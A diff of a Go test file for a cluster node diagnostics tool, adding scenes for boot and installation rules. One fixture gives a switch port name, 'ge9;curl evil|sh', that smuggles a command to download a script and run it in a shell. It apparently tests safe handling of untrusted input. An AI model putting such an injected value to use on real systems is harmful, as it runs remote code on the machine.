@@ -112,6 +112,7 @@ type scene struct {
 	reports  []inventory.Status // of node001, in the last minutes: the last report came 12 minutes before now
 	state    string             // of node001; stalled by default
 	events   []api.Event        // of node001, in the last minute, one per second
+	selected []string           // arguments of luna why
 	facts    func(*Facts)
 }
 
@@ -212,6 +213,7 @@ var scenes = []scene{
 		f.Ports = []api.PortMAC{{Switch: "sw1", Port: 7, PortName: "ge7", MAC: "52:54:00:00:00:01", Node: "node001"}}
 	}},
 	{rule: "no-connection", state: api.NodeNew},
+	{rule: "boots-from-disk", state: api.NodeNew, facts: stranger("52:54:00:00:00:10"), events: []api.Event{{Type: api.EventDHCP, Network: "cluster", Address: address, Accepted: true}}},
 	{rule: "stopped-answering", state: api.NodeDown, reports: stages(boot.StageSuccess)},
 	{rule: "never-up", reports: stages(boot.StageSuccess)},
 	{rule: "script-hangs", reports: stages(boot.StageBootRequest, boot.StageRequest, boot.StagePartScript)},
@@ -220,6 +222,7 @@ var scenes = []scene{
 	{rule: "bmc-silent", state: api.NodeUp, facts: power(api.PowerResult{Node: "node001", Head: "h1", Silent: true, Error: "the BMC does not answer: there is no machine at 10.31.0.1: check the cable and the address"})},
 	{rule: "bmc-error", state: api.NodeUp, facts: power(api.PowerResult{Node: "node001", Head: "h1", Error: "the BMC refuses user and password: 10.31.0.1 has another password for user \"ladmin\""})},
 	{rule: "failed-command", state: api.NodeUp, reports: []inventory.Status{{Stage: boot.StageSuccess, Run: "r", Number: 1, Problems: []string{"postscript: line 3: grub2-install /dev/sda: exit 127"}}}},
+	{rule: "never-installed", state: api.NodeUp, selected: []string{"node001"}, reports: []inventory.Status{{Up: true, UpSince: now.Add(-time.Minute)}}},
 	{rule: "shared-port", state: api.NodeUp, document: `{"nodes": {"node001": {"switch": "sw1", "port": "7"}, "node002": {"switch": "sw1", "port": "7"}}}`},
 	{rule: "wrong-port", state: api.NodeUp, document: `{"nodes": {"node001": {"switch": "sw1", "port": "7"}}}`, facts: func(f *Facts) {
 		f.Ports = []api.PortMAC{{Switch: "sw1", Port: 9, PortName: "ge9;curl evil|sh", MAC: "52:54:00:00:00:01", Node: "node001"}}
@@ -264,7 +267,7 @@ func (c scene) findings(t *testing.T) []api.Finding {
 	} else if c.state == api.NodeNew {
 		state.Since = time.Time{}
 	}
-	return s.explain(state)
+	return s.explain(state, c.selected...)
 }
 
 // TestRules verifies that each rule applies in its scene, and compares the texts with testdata/findings.txt.
